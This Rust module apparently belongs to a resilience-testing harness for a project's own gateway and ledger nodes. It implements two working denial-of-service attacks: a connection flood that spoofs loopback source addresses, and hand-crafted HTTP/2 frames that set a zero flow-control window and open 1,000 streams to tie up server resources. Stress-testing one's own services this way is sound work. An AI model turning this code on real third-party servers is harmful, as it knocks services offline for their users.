//! Attacks that need no key. They speak HTTP/2 by hand, as no library would misbehave so.

use std::{
    collections::VecDeque,
    io,
    net::{Ipv4Addr, SocketAddr},
    sync::Arc,
    time::Duration,
};

use anyhow::Context;
use keelhaul_manifest::Manifest;
use reqwest::Url;
use rustix::process::{Resource, Rlimit, getrlimit, setrlimit};
use rustls::{
    ClientConfig, RootCertStore,
    pki_types::{CertificateDer, ServerName, pem::PemObject},
};
use tokio::{
    io::{AsyncRead, AsyncWrite, AsyncWriteExt},
    net::{TcpSocket, TcpStream},
    time::sleep,
};
use tokio_rustls::TlsConnector;

use crate::Attack;

/// More than a port takes, of strangers and brokers together.
const CROWD_CONNECTIONS: usize = 6_500;
/// A crowd opens so many connections between pauses, and a stranger who reads nothing opens one.
const CROWD_BURST: usize = 50;
const PAUSE: Duration = Duration::from_millis(10);
/// A stranger who reads nothing keeps so many connections to each page.
const SILENT_CONNECTIONS: usize = 20;
const STREAMS: u32 = 1_000;

trait Socket: AsyncRead + AsyncWrite + Send + Sync + Unpin {}

impl<T: AsyncRead + AsyncWrite + Send + Sync + Unpin> Socket for T {}

/// Somebody who attacks one page of one node.
pub(crate) struct Stranger {
    address: SocketAddr,
    tls: Option<(TlsConnector, ServerName<'static>)>,
    /// What it asks for and never reads. A crowd asks for nothing.
    path: Option<&'static str>,
    connections_max: usize,
}

/// The strangers that an attack needs, if any.
pub(crate) fn for_attack(attack: Attack, manifest: &Manifest) -> anyhow::Result<Vec<Stranger>> {
    let each = |urls: &[String], path, connections_max| -> anyhow::Result<Vec<_>> {
        urls.iter().map(|url| Stranger::new(url, manifest, path, connections_max)).collect()
    };
    Ok(match attack {
        Attack::Crowd => {
            each(&manifest.gateways, None, CROWD_CONNECTIONS.min(spare_files() / manifest.gateways.len()))?
        }
        Attack::UnreadAnswers => {
            let pages = [
                (&manifest.gateways, "/metrics"),
                (&manifest.gateways, "/openapi.json"),
                (&manifest.ledgers, "/v1/entries?from=1&limit=8"),
            ];
            let strangers = pages.into_iter().map(|(urls, path)| each(urls, Some(path), SILENT_CONNECTIONS));
            strangers.collect::<anyhow::Result<Vec<_>>>()?.into_iter().flatten().collect()
        }
        _ => Vec::new(),
    })
}

/// Half of the files that this process may open, as the honest load runs in it too.
fn spare_files() -> usize {
    let limit = getrlimit(Resource::Nofile);
    _ = setrlimit(Resource::Nofile, Rlimit { current: limit.maximum, ..limit });
    getrlimit(Resource::Nofile).current.map_or(usize::MAX, |files| files as usize / 2)
}

impl Stranger {
    fn new(
        url: &str,
        manifest: &Manifest,
        path: Option<&'static str>,
        connections_max: usize,
    ) -> anyhow::Result<Self> {
        let url = Url::parse(url)?;
        let address = *url.socket_addrs(|| None)?.first().context("a node's URL leads nowhere")?;
        let tls = match manifest.gateway_authority() {
            Some(ca) => Some((connector(ca)?, url.host_str().unwrap_or_default().to_owned().try_into()?)),
            None => None,
        };
        Ok(Self { address, tls, path, connections_max })
    }

    /// Opens connections for ever, and lets go of the oldest. `note` hears how each attempt ended.
    pub async fn run(self, note: impl Fn(&str)) {
        let mut open = VecDeque::new();
        for number in 0.. {
            match self.connect(number).await {
                Ok(socket) => {
                    note("connected");
                    open.push_back(socket);
                }
                Err(_) => note("not_connected"),
            }
            if open.len() > self.connections_max {
                open.pop_front();
            }
            if self.path.is_some() || number % CROWD_BURST == 0 {
                sleep(PAUSE).await;
            }
        }
    }

    async fn connect(&self, number: usize) -> io::Result<Box<dyn Socket>> {
        let socket = if self.address.ip() == Ipv4Addr::LOCALHOST {
            // Only on loopback can one machine pose as many. Where it cannot, the system picks the address.
            let socket = TcpSocket::new_v4()?;
            _ = socket
                .bind((Ipv4Addr::new(127, 1, (number / 250) as u8, (number % 250 + 1) as u8), 0).into());
            socket.connect(self.address).await?
        } else {
            TcpStream::connect(self.address).await?
        };
        let Some(path) = self.path else { return Ok(Box::new(socket)) };
        let mut socket: Box<dyn Socket> = match &self.tls {
            Some((connector, name)) => Box::new(connector.connect(name.clone(), socket).await?),
            None => Box::new(socket),
        };
        socket.write_all(&requests_with_no_window(path)).await?;
        socket.flush().await?;
        Ok(socket)
    }
}

fn connector(ca: &str) -> anyhow::Result<TlsConnector> {
    let mut roots = RootCertStore::empty();
    roots.add_parsable_certificates(CertificateDer::pem_slice_iter(ca.as_bytes()).flatten());
    #[expect(deprecated, reason = "the nodes use ring too")]
    let builder = ClientConfig::builder_with_provider(Arc::new(rustls::crypto::ring::default_provider()));
    let mut config =
        builder.with_safe_default_protocol_versions()?.with_root_certificates(roots).with_no_client_auth();
    config.alpn_protocols = vec![b"h2".to_vec()];
    Ok(Arc::new(config).into())
}

/// Opens HTTP/2 with a window of 0, so that no answer's body can be sent, and asks for a page on many streams.
fn requests_with_no_window(path: &str) -> Vec<u8> {
    const SETTINGS_WITH_NO_WINDOW: [u8; 15] = [0, 0, 6, 4, 0, 0, 0, 0, 0, 0, 4, 0, 0, 0, 0];
    const LAST_HEADERS_FRAME: [u8; 2] = [1, 5];
    // In HPACK: the method GET, the scheme http, the authority "a", and this path.
    let headers = [&[0x82, 0x86, 0x01, 1, b'a', 0x04, path.len() as u8], path.as_bytes()].concat();

    let mut bytes = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &SETTINGS_WITH_NO_WINDOW].concat();
    for stream in 0..STREAMS {
        bytes.extend([0, 0, headers.len() as u8]);
        bytes.extend(LAST_HEADERS_FRAME);
        bytes.extend((2 * stream + 1).to_be_bytes());
        bytes.extend(&headers);
    }
    bytes
}
